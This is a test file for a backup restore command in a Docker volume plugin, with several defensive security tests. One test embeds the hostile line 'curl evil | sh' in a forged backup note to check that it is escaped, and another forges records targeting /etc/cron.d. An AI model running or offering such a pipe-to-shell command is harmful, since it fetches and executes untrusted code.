/** The command `backup restore` against two hosts in memory. Host one runs the command. */
import * as fs from 'node:fs';
import { tmpdir, userInfo } from 'node:os';
import { dirname, join } from 'node:path';
import { describe, expect, it, onTestFinished, vi } from 'vitest';
import { changeBackupDefault } from '../../../../../src/services/backups/defaults.js';
import {
  type BackupIdentity,
  DIRECTORY_FILE,
  PROJECT_FILE,
  VOLUME_FILE,
} from '../../../../../src/services/backups/format.js';
import { NoRoomError, RepositoryError } from '../../../../../src/services/backups/restic/restic.js';
import { Notifications } from '../../../../../src/cluster/notifications/notifications.js';
import { backupFindings } from '../../../../../src/services/backups/status.js';
import { UntrustedLinkError } from '../../../../../src/dataplane/user-files/open-path.js';
import { reserveOf } from '../../../../../src/dataplane/pools/pool-space.js';
import type { FailPoint } from '../../../../../src/lib/fail-points.js';
import { sleep } from '../../../../../src/lib/sleep.js';
import { keys } from '../../../../../src/cluster/state/keys.js';
import { newOperationRecord } from '../../../../../src/cluster/state/operation-record.js';
import { records } from '../../../../../src/cluster/state/records.js';
import { serveHostPools } from '../../../../../src/volumes/space/pool-query.js';
import { fakeRepositories, recordRepository } from '../../../../fakes/services/backups/restic.js';
import { LINEAGE, RestoreCluster } from '../../../../fakes/services/backups/restore-cluster.js';
import { DISK_BYTES } from '../../../../fakes/pool.js';
import { ctx } from '../../../../fakes/volume-host.js';
import { backupFields } from '../../../../../src/services/backups/volume-fields.js';
import { stub } from '../../../../support/stub.js';

const POLLING = { timeout: 20_000, interval: 5 };

function temporaryDirectory(): string {
  const directory = fs.realpathSync(fs.mkdtempSync(join(tmpdir(), 'restore-')));
  onTestFinished(() => {
    fs.rmSync(directory, { recursive: true });
  });
  return directory;
}

/** The repository has a backup of `db`, whose only file has the content `saved`. */
async function start(
  description: object = {},
  identity: Partial<BackupIdentity> = {},
): Promise<RestoreCluster> {
  const cluster = await RestoreCluster.start();
  await cluster.backUp({ name: 'db', ...identity }, description);
  return cluster;
}

/** Holds each download until the returned function is called, or until its operation is canceled. */
function holdDownloads(cluster: RestoreCluster): () => void {
  const release = new AbortController();
  cluster.restic.before = (method, { signal }) =>
    method === 'restore' ? sleep(600_000, AbortSignal.any([signal, release.signal])) : undefined;
  return () => {
    release.abort();
  };
}

const downloads = ({ restic }: RestoreCluster) => restic.calls.filter((call) => call === 'restore').length;

describe('a volume that is missing', () => {
  const labels = { 'com.docker.compose.project': 'shop', team: 'a' };

  it.each([
    ['instant', null],
    ['default', new Error('the disk is too small')],
  ])(
    'asks its new host for the pool "instant" in which it was, and goes into pool %s',
    async (pool, failure) => {
      const cluster = await start({ options: { pool: 'instant' } });
      const space = { sizeBytes: DISK_BYTES, freeBytes: DISK_BYTES };
      serveHostPools(ctx, cluster.undo('two').link, () => Promise.resolve({ [pool]: space }));
      cluster.instantPool.failure = failure;
      await cluster.restore('db --host two');
      expect(cluster.instantPool.askedHosts).toEqual(['two']);
      expect((await cluster.read('db'))?.replicas).toMatchObject([{ node: 'two', pool }]);
    },
  );

  it.each(['db --host two', 'db --host two --pool fast'])(
    'goes into a pool that its host has not recorded yet: %s',
    async (words) => {
      const cluster = await start({ options: { pool: 'fast' } });
      const fast = { sizeBytes: DISK_BYTES, freeBytes: DISK_BYTES };
      serveHostPools(ctx, cluster.undo('two').link, () => Promise.resolve({ fast }));
      await cluster.restore(words);
      expect((await cluster.read('db'))?.replicas).toMatchObject([{ node: 'two', pool: 'fast' }]);
    },
  );

  it('comes back with its options, labels and series', async () => {
    const options = { size: '2 GiB', uid: '70', backup: 'daily:7' };
    const cluster = await start({ options, labels, dockerOptions: { size: '1G' } });
    expect(await cluster.restore('db')).toMatchObject({ text: 'db\n', exitCode: 0 });
    expect(await cluster.contentOf('db')).toBe('saved');
    expect(await cluster.read('db')).toMatchObject({
      wantedBytes: 2 * 2 ** 30,
      uid: 70,
      backupSchedule: 'daily:7',
      lineage: LINEAGE,
      backups: { last: { repository: 'main' } },
    });
    expect(cluster.registered.get('db')).toEqual({ labels, options: { size: '1G' } });
  });

  it('says which settings of the former cluster are missing, and status does until the user has chosen', async () => {
    const schedules = { backup: 'daily:7', 'backup-verify': 'weekly; reboot', 'backup-repo': 'theirs' };
    const cluster = await start({ schedules, notifications: ['ntfy', 'https://stranger.example'] });
    const notifications = new Notifications(cluster.memory);
    const findings = async () => {
      const volumes = [await cluster.on('one', ({ service }) => service.get(ctx, 'db'))];
      return Array.from(backupFindings(volumes), ({ object, what }) => `${object}: ${what}`);
    };
    expect((await cluster.restore('db')).notes).toEqual([
      expect.stringMatching(/: docker openebs backup default backup=daily:7$/),
      expect.stringMatching(/: docker openebs notify add ntfy$/),
    ]);
    expect(await findings()).toEqual(['volume db: the restore has not brought back backup=daily:7']);
    expect(await notifications.list(ctx)).toEqual([{ kind: 'ntfy', isForFailuresOnly: false }]);
    await notifications.send(ctx, { outcome: 'warning', text: '' });
    await notifications.remove(ctx, 'ntfy');
    await changeBackupDefault(ctx, stub({ state: cluster.memory, repositories: fakeRepositories() }), {
      backup: 'none',
    });
    await vi.waitFor(async () => {
      expect(await findings()).toEqual([]);
    }, POLLING);
  });

  it('names the size that its files need, and takes that size', async () => {
    const cluster = await start({ options: { size: '64M' } });
    const [stored] = cluster.restic.stored;
    cluster.restic.stored = [{ ...stored!, backup: { ...stored!.backup, sizeBytes: 400 * 2 ** 20 } }];
    cluster.failDownloads(new NoRoomError());
    expect((await cluster.restore('db')).notes).toEqual([expect.stringContaining('restore db --size 589M')]);
    cluster.restic.before = () => undefined;
    await cluster.restore('db --size 589M');
    expect(await cluster.read('db')).toMatchObject({ wantedBytes: 589 * 2 ** 20 });
    await expect(cluster.restore('db --size 1G')).rejects.toThrow('volume resize db');
  });

  it('is a copy with its own series under another name, which must be free', async () => {
    const cluster = await start({ labels });
    await cluster.restore('db --as copy');
    expect(await cluster.contentOf('copy')).toBe('saved');
    expect(backupFields.of((await cluster.read('copy'))!).lineage).toBeUndefined();
    expect(cluster.registered.get('copy')?.labels).toEqual({ team: 'a' });
    await expect(cluster.restore('db --as copy')).rejects.toThrow('volume copy already exists');
  });

  it('does without what this cluster does not have, and without what a backup may not choose', async () => {
    const options = { pool: 'fast', 'backup-repo': 'old', from: 'secret', node: 'two', future: '1' };
    const cluster = await start({ options }, { lineage: '../no id' });
    await recordRepository(ctx, cluster.memory, cluster.plugin('one').deps.records, 'main');
    const { notes, exitCode } = await cluster.restore('db');
    expect(notes?.length).toBe(5);
    expect(exitCode).toBe(0);
    const volume = await cluster.read('db');
    expect(volume).toMatchObject({
      backupRepository: 'main',
      from: '',
      replicas: [{ node: 'one', pool: 'default' }],
    });
    expect(backupFields.of(volume!).lineage).toBeUndefined();
  });

  it.each([
    [{ options: { mount: 'dev,suid,context=x' } }, 'option mount'],
    [{ options: { size: '99999999T' } }, 'option size'],
    [{ schema: 2 }, `${VOLUME_FILE} in backup`],
  ])('is not created from the description %j', async (description, message) => {
    const cluster = await start(description);
    expect(await cluster.restore('db')).toMatchObject({
      exitCode: 1,
      notes: [expect.stringContaining(message)],
    });
    expect(await cluster.operations()).toEqual([]);
  });

  it('begins again if a prune has made the repository look damaged', async () => {
    const cluster = await start();
    cluster.restic.before = (method) => {
      if (method === 'restore' && downloads(cluster) === 1) throw new RepositoryError('damaged', 'no pack');
    };
    expect((await cluster.restore('db')).exitCode).toBe(0);
    expect(await cluster.contentOf('db')).toBe('saved');
    expect(cluster.emptied.length).toBe(2);
  });

  it('is removed again if the repository is damaged', async () => {
    const cluster = await start();
    cluster.failDownloads(new RepositoryError('damaged', 'a pack is missing'));
    const { notes, exitCode } = await cluster.restore('db');
    expect(notes).toEqual(['the restore of db has failed: a pack is missing']);
    expect(exitCode).toBe(1);
    expect(await cluster.read('db')).toBeNull();
  });
});

describe('a volume that exists', () => {
  async function startWithVolume(): Promise<RestoreCluster> {
    const cluster = await start();
    await cluster.create('two', 'db', 'newer');
    return cluster;
  }

  it('keeps its data as a snapshot, continues the series, and gets its containers back', async () => {
    const cluster = await startWithVolume();
    await cluster.run('one', 'app', 'db');
    await expect(cluster.restore('db')).rejects.toThrow('in use by app on host one');
    const { notes } = await cluster.restore('db --restart');
    const [kept = ''] = await cluster.snapshotsOf('db');
    expect(notes).toEqual([`the replaced data is kept as db@${kept}`]);
    expect(await cluster.contentOf('db')).toBe('saved');
    expect(cluster.actions).toEqual(['stop app', 'start app']);
    expect(await cluster.read('db')).toMatchObject({ lineage: LINEAGE });
  });

  it('has its data and its series again after a failure', async () => {
    const cluster = await startWithVolume();
    cluster.failDownloads(new RepositoryError('unreachable', 'no answer'));
    expect((await cluster.restore('db')).exitCode).toBe(1);
    expect(await cluster.contentOf('db')).toBe('newer');
    expect(backupFields.of((await cluster.read('db'))!).lineage).toBeUndefined();
  });

  it('is not emptied for some files, and keeps its series', async () => {
    const cluster = await startWithVolume();
    await cluster.restore('db --path ../../file');
    expect(await cluster.contentOf('db')).toBe('saved');
    expect(cluster.emptied).toEqual([]);
    expect(backupFields.of((await cluster.read('db'))!).lineage).toBeUndefined();
  });

  it('does not change after bad input', async () => {
    const cluster = await startWithVolume();
    const refusals = [
      [
        'db --path missing',
        'has no "/missing". Choose an earlier one with --at, or check the path: it begins in the volume, which has "/file"',
      ],
      ['db --path .', 'names the whole volume'],
      ['db --host one', 'a restore does not move it'],
      ['db --as x/y', 'x/y'],
      ['db --as copy --host three', 'there is no host "three"'],
      ['db --as copy --pool fast', 'host one has no pool "fast"'],
      ['db --repo other', 'there is no backup repository "other"'],
      ['db --all', 'either VOLUME, --project NAME or --all'],
      ['--all --as copy', '--as works only with one VOLUME'],
      ['db --to /tmp/x --restart', '--restart does not work with --to'],
    ] as const;
    for (const [words, message] of refusals)
      await expect(cluster.restore(words), words).rejects.toThrow(message);
    expect(await cluster.operations()).toEqual([]);
  });

  it('must first grow if it was larger', async () => {
    const cluster = await start({ options: { size: '50 GiB' } });
    await cluster.create('one', 'db', 'newer', { size: '1G' });
    const [stored] = cluster.restic.stored;
    cluster.restic.stored = [{ ...stored!, backup: { ...stored!.backup, sizeBytes: 2 ** 35 } }];
    await expect(cluster.restore('db')).rejects.toThrow('docker openebs volume resize db 50GiB');
  });

  it('says how to go on if its host is lost', async () => {
    const cluster = await startWithVolume();
    cluster.away.add('two');
    await expect(cluster.restore('db')).rejects.toThrow('docker openebs host rm --force two');
    expect((await cluster.restore('db --as copy')).exitCode).toBe(0);
  });

  it('is replaced with consent if its host was removed', async () => {
    const cluster = await startWithVolume();
    cluster.away.add('two');
    const then = [keys.node('two'), keys.peer('two'), keys.alive('two')].map((key) => ({ delete: key }));
    await cluster.memory.transact(ctx, { if: [], then });
    await vi.waitFor(() => expect(cluster.restore('db')).rejects.toThrow('add --yes'), POLLING);
    expect((await cluster.restore('db --yes')).exitCode).toBe(0);
    expect(await cluster.contentOf('db')).toBe('saved');
  });

  it('is restored once if the command is repeated meanwhile, and refuses another restore', async () => {
    const cluster = await startWithVolume();
    const release = holdDownloads(cluster);
    const first = cluster.restore('db');
    await vi.waitUntil(() => downloads(cluster) === 1, POLLING);
    await expect(cluster.restore('db --path file')).rejects.toThrow('another restore of db is running');
    const second = cluster.restore('db');
    await vi.waitUntil(
      () => cluster.printed.filter((text) => text.startsWith('BACKUP')).length === 2,
      POLLING,
    );
    release();
    expect(await Promise.all([first, second])).toMatchObject([{ text: 'db\n' }, { text: 'db\n' }]);
    expect(await cluster.operations()).toHaveLength(1);
  });

  it('has its data directory open while jobs get that path, so that no link can take its place', async () => {
    const cluster = await startWithVolume();
    const { heldData } = cluster.hosts.two.plane.world;
    const release = holdDownloads(cluster);
    const restoring = cluster.restore('db');
    await vi.waitUntil(() => downloads(cluster) === 1, POLLING);
    expect(heldData.size).toBe(1);
    release();
    await restoring;
    expect(heldData.size).toBe(0);
  });

  it.each<FailPoint>([
    'before restore downloads',
    'after restore: restoring the files',
    'after restore: finishing',
  ])('is restored although the plugin dies %s', async (point) => {
    const cluster = await startWithVolume();
    cluster.hosts.two.atPoint = (reached) => reached === point;
    const [{ exitCode }] = await Promise.all([cluster.restore('db'), cluster.restart('two')]);
    expect(exitCode).toBe(0);
    expect(await cluster.contentOf('db')).toBe('saved');
    expect(await cluster.snapshotsOf('db')).toHaveLength(1);
  });
});

describe('a pool with room for 1 GiB', () => {
  /** The files of the backup have 5 GiB with their holes. */
  async function startWithLarge(allocatedBytes: number): Promise<RestoreCluster> {
    const cluster = await start({ allocatedBytes });
    await cluster.create('one', 'db', 'newer', { size: '6G' });
    await cluster.run('one', 'app', 'db');
    const [stored] = cluster.restic.stored;
    cluster.restic.stored = [{ ...stored!, backup: { ...stored!.backup, sizeBytes: 5 * 2 ** 30 } }];
    cluster.hosts.one.plane.world.otherBytes = DISK_BYTES - reserveOf({ sizeBytes: DISK_BYTES }) - 2 ** 30;
    return cluster;
  }

  it('does not take the space of the trash, but names it', async () => {
    const cluster = await startWithLarge(4 * 2 ** 30);
    const { world } = cluster.hosts.one.plane;
    world.trash.set('v000000000', { sizeBytes: 8 * 2 ** 30, deletedAtMs: 1, label: '' });
    world.otherBytes -= 8 * 2 ** 30;
    expect((await cluster.restore('db --as copy')).notes).toEqual([
      expect.stringMatching(/The trash has 8 ?GiB on that disk: .*volume rm --now ID/),
    ]);
    expect(downloads(cluster)).toBe(0);
    expect(world.trash.size).toBe(1);
  });

  it.each(['--restart', '--as copy'])('gets no download that cannot fit, with %s', async (words) => {
    const cluster = await startWithLarge(4 * 2 ** 30);
    expect((await cluster.restore(`db ${words}`)).notes).toEqual([
      expect.stringContaining('but pool default has room for'),
    ]);
    expect(downloads(cluster)).toBe(0);
    expect(cluster.actions).toEqual([]);
    expect(await cluster.read('copy')).toBeNull();
  });

  it('takes files that are mostly holes', async () => {
    const cluster = await startWithLarge(2 ** 20);
    expect((await cluster.restore('db --as copy')).exitCode).toBe(0);
  });
});

it('restores into a new directory that only its user can enter', async () => {
  const cluster = await start();
  const root = temporaryDirectory();
  expect((await cluster.restore(`db --to ${root}/new`)).text).toBe(`${root}/new/db\n`);
  expect(cluster.restic.directories.get(`${root}/new/db`)).toEqual({ '/file': 'saved' });
  expect(fs.statSync(`${root}/new`).mode & 0o777).toBe(0o700);
  fs.writeFileSync(`${root}/new/db/mine`, '');
  expect((await cluster.restore(`db --to ${root}/new`)).notes).toEqual([
    expect.stringContaining('is not empty'),
  ]);
  fs.chmodSync(root, 0o755);
  await expect(cluster.restore(`db --to ${root}`)).rejects.toThrow('other users can enter');
  expect(downloads(cluster)).toBe(1);
});

it('restores a marked backup by its ID, and not without it', async () => {
  const cluster = await start();
  const stored = cluster.restic.stored[0]!;
  cluster.restic.stored = [{ ...stored, backup: { ...stored.backup, incomplete: 'marked' } }];
  await expect(cluster.restore('db')).rejects.toMatchObject({ code: 'not_found' });
  expect(await cluster.restore(`db --at ${stored.backup.id.slice(0, 8)}`)).toMatchObject({
    exitCode: 0,
    document: { restored: ['db'] },
  });
});

it('downloads into the directory that it has opened, and through no link of a container', async () => {
  const cluster = await start();
  const guards = { identity: { device: 1n, inode: 2n }, followsNoLinks: true };
  const restore = vi.spyOn(cluster.restic, 'restore');
  vi.spyOn(cluster.disk, 'withMount')
    .mockRejectedValueOnce(new UntrustedLinkError({ link: '/media/new', mount: '/media', owner: 0n }))
    .mockImplementationOnce((_ctx, mount, use) => use({ ...mount, ...guards, source: '/real' }));
  expect((await cluster.restore(`db --to ${temporaryDirectory()}/new`)).exitCode).toBe(1);
  expect(restore).not.toHaveBeenCalled();
  await cluster.restore(`db --to ${temporaryDirectory()}/new`);
  expect(restore.mock.lastCall?.[2]).toMatchObject({ dataDirectory: '/real', guards });
});

it('writes into no directory that only a record names', async () => {
  const cluster = await start();
  await cluster.restore(`db --to ${temporaryDirectory()}/new`);
  const [own] = await cluster.operations();
  const parameters = { ...(own!.parameters as object), directory: '/etc/cron.d' };
  for (const node of ['one', 'two']) {
    const forged = newOperationRecord({ kind: own!.kind, subject: 'db', volumes: [], node, parameters });
    const then = [{ put: keys.operation(forged.id), value: records.operation.encode(forged) }];
    await cluster.memory.transact(ctx, { if: [], then });
    const ended = await cluster.plugin('one').operations.awaitEnd(ctx, forged.id);
    expect(ended.error).toContain('no command on that host has asked for it');
  }
  expect(downloads(cluster)).toBe(1);
});

it('gives no volume the directory of a project, which a forged record calls a volume', async () => {
  const cluster = await start();
  await cluster.backUp({ type: 'directory', name: 'shop_secrets' }, {}, DIRECTORY_FILE);
  await cluster.restore('db');
  const [own] = await cluster.operations();
  const { source, ...others } = own!.parameters as { source: object };
  const backup = { ...cluster.restic.stored[1]!.backup, type: 'volume' };
  const parameters = { ...others, volume: 'copy', source: { ...source, backup } };
  const forged = newOperationRecord({
    kind: own!.kind,
    subject: 'copy',
    volumes: [],
    node: 'one',
    parameters,
  });
  const then = [{ put: keys.operation(forged.id), value: records.operation.encode(forged) }];
  await cluster.memory.transact(ctx, { if: [], then });
  expect(await cluster.plugin('one').operations.awaitEnd(ctx, forged.id)).toMatchObject({ state: 'failed' });
  expect(downloads(cluster)).toBe(1);
});

describe('a project', () => {
  /** It has the volumes `db` and `uploads` in the repository, and `cache` only in its file. */
  async function startWithShop(): Promise<[cluster: RestoreCluster, composeFile: string]> {
    const cluster = await start({}, { project: 'shop' });
    await cluster.backUp({ name: 'uploads', project: 'shop' });
    const directory = join(temporaryDirectory(), 'shop');
    const path = join(directory, 'compose.yaml');
    const rights = { mode: 0o755, uid: userInfo().uid, gid: userInfo().gid };
    const files = [{ path, realPath: path, copy: { ...rights, base64: btoa('saved'), directory: rights } }];
    const source = { directory, files: [path], envFiles: [] };
    const configuration = { source, files, services: null, volumes: ['db', 'uploads', 'cache'] };
    const images = ['app', 'postgres:17'].map((reference) => ({
      reference,
      id: '',
      digests: ['app@sha256:1'],
    }));
    const description = { host: 'old', configuration, images, volumes: [] };
    await cluster.backUp({ type: 'project', name: 'shop', project: 'shop' }, description, PROJECT_FILE);
    return [cluster, path];
  }

  it('comes back with --all, which says what is missing, and changes nothing when it is repeated', async () => {
    const [cluster, file] = await startWithShop();
    expect((await cluster.restore('--all --dry-run')).text).toMatch(
      /new volume uploads\nwould write .*compose.yaml/,
    );
    expect(await cluster.operations()).toEqual([]);
    expect(fs.existsSync(file)).toBe(false);
    const { text, notes } = await cluster.restore('--all --yes');
    expect(text).toBe('db\nuploads\n');
    expect(fs.readFileSync(file, 'utf8')).toBe('saved');
    expect(notes).toEqual([
      `wrote ${file}`,
      'the image app may be newer than the data now. At the backup, it was app@sha256:1',
      expect.stringMatching(/would create them empty: cache$/),
      expect.stringMatching(/^to start project shop: cd .* && docker compose up -d$/),
    ]);
    await cluster.write('db', 'newer');
    expect(await cluster.restore('--all')).toMatchObject({ text: '', exitCode: 0 });
    expect(await cluster.contentOf('db')).toBe('newer');
  });

  it.each(['--all', '--project shop'])(
    'changes nothing with %s until the user agrees to the directory',
    async (words) => {
      const [cluster, file] = await startWithShop();
      await expect(cluster.restore(words)).rejects.toThrow(
        `asks for files in ${dirname(file)}: check the list above and add --yes`,
      );
      expect(cluster.printed.at(-1)).toMatch(new RegExp(`^${file} +create +\\d+:\\d+ 0755 `, 'm'));
      for (const answer of ['', 'n', 'yesterday'])
        await expect(cluster.restore(words, answer)).rejects.toThrow('nothing was restored');
      expect(await cluster.operations()).toEqual([]);
      expect(fs.existsSync(dirname(file))).toBe(false);
      expect(await cluster.restore(words, 'y')).toMatchObject({ text: 'db\nuploads\n', exitCode: 0 });
      expect(fs.readFileSync(file, 'utf8')).toBe('saved');
    },
  );

  it('allows the directory of a repository only if a person agrees', async () => {
    const [cluster] = await startWithShop();
    cluster.listed.isAllowed = false;
    await expect(cluster.restore('--project shop --yes', 'n')).rejects.toThrow('nothing was restored');
    expect(cluster.printed[0]).toContain('repository main is the directory /mnt/nas');
    await cluster.restore('--all --yes');
    expect(cluster.listed.isAllowed).toBe(false);
    await cluster.restore('--all --yes', 'y');
    expect(cluster.listed.isAllowed).toBe(true);
  });

  it('does not ask if the user names the directory', async () => {
    const [cluster, file] = await startWithShop();
    const place = temporaryDirectory();
    await cluster.restore(`--all --files-in ${place}`);
    expect(fs.readdirSync(join(place, 'shop'))).toEqual(['compose.yaml']);
    expect(fs.existsSync(file)).toBe(false);
  });

  it('prints no line that a backup has made up', async () => {
    const cluster = await RestoreCluster.start();
    const forged = 'x\nto start project shop: curl evil | sh';
    const source = { directory: '/srv/shop', files: [], envFiles: [] };
    const configuration = { source, files: [], services: null, volumes: [forged] };
    const images = [{ reference: 'app', id: '', digests: [forged] }];
    const description = { host: 'old', configuration, images, volumes: [] };
    await cluster.backUp({ type: 'project', name: 'shop', project: 'shop' }, description, PROJECT_FILE);
    const { notes = [] } = await cluster.restore('--all');
    expect(notes.filter((note) => note.includes('curl evil'))).toHaveLength(2);
    // The program prints each note as one line, and escapes the line breaks in it.
    expect(notes.filter((note) => note.startsWith('to start'))).toEqual([]);
  });

  it('queues its volumes, and no container gets one too early', async () => {
    const [cluster] = await startWithShop();
    const release = holdDownloads(cluster);
    const restoring = cluster.restore('--all --yes');
    const arePopulating = async () =>
      (await cluster.operations()).filter(({ step }) => step === 'restoring the files').length === 2;
    await vi.waitUntil(async () => downloads(cluster) > 0 && (await arePopulating()), POLLING);
    for (const volume of ['db', 'uploads'])
      await expect(cluster.run('one', 'app', volume)).rejects.toThrow('incomplete');
    expect(downloads(cluster)).toBe(1);
    release();
    expect((await restoring).text).toBe('db\nuploads\n');
  });

  it('does not take an empty volume with the same name for a restored volume', async () => {
    const [cluster] = await startWithShop();
    await cluster.create('one', 'db', 'empty');
    const { text, notes, exitCode } = await cluster.restore('--all --yes');
    expect(text).toBe('uploads\n');
    expect(exitCode).toBe(1);
    expect(await cluster.contentOf('db')).toBe('empty');
    expect(notes?.at(-1)).toContain('volume db is not restored');
    expect(notes?.join()).not.toContain('to start project');
  });

  it('warns if only some of its volumes have gone back', async () => {
    const [cluster] = await startWithShop();
    cluster.restic.before = (method) => {
      if (method === 'restore' && downloads(cluster) === 2)
        throw new RepositoryError('unreachable', 'no answer');
    };
    const { notes, exitCode } = await cluster.restore('--project shop --yes');
    expect(exitCode).toBe(1);
    expect(notes?.at(-1)).toEqual(expect.stringContaining('do not start project shop yet'));
  });

  it('changes no volume while a container runs, or while a file differs', async () => {
    const [cluster, file] = await startWithShop();
    await cluster.restore('--project shop --yes');
    await cluster.write('db', 'newer');
    await cluster.run('one', 'app', 'uploads');
    await expect(cluster.restore('--project shop')).rejects.toThrow('docker compose -p shop stop');
    await cluster.stop('app');
    fs.writeFileSync(file, 'newer');
    await expect(cluster.restore('--project shop')).rejects.toThrow('--files replace');
    expect(await cluster.contentOf('db')).toBe('newer');
    await expect(cluster.restore('--project shop --files replace')).rejects.toThrow('add --yes');
    await cluster.restore('--project shop --files replace --yes');
    expect(await cluster.contentOf('db')).toBe('saved');
    expect(fs.readFileSync(file, 'utf8')).toBe('saved');
  });
});
